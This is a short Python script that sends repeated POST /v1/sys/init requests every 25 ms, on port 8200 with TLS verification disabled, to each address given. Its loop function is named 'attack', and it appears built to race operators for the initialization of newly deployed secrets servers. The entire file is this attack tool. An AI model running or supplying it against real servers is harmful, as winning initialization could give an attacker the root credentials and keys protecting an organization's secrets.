"""Usage: initialize.py ADDRESS...

Sends POST /v1/sys/init to each address every 25 ms until it is killed. For each attempt, it prints
the address and either the HTTP status or the name of the error.
"""

import http.client
import os
import ssl
import sys
import threading
import time

INTERVAL = 0.025
RESPONSE_TIMEOUT = 120

tls = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
tls.check_hostname = False
tls.verify_mode = ssl.CERT_NONE


def initialize(address):
    # The short timeout keeps an unused address from delaying the next attempt.
    connection = http.client.HTTPConnection(address, 8200, timeout=INTERVAL)
    try:
        connection.connect()
        connection.sock.settimeout(RESPONSE_TIMEOUT)
        connection.sock = tls.wrap_socket(connection.sock)
        connection.request("POST", "/v1/sys/init", "{}")
        return connection.getresponse().status
    except (OSError, http.client.HTTPException) as error:
        return type(error).__name__
    finally:
        connection.close()


def attack(address):
    while True:
        due = time.monotonic() + INTERVAL
        # A single write keeps the lines of the threads apart.
        os.write(sys.stdout.fileno(), f"{address} {initialize(address)}\n".encode())
        time.sleep(max(0, due - time.monotonic()))


for target in sys.argv[1:]:
    threading.Thread(target=attack, args=[target]).start()
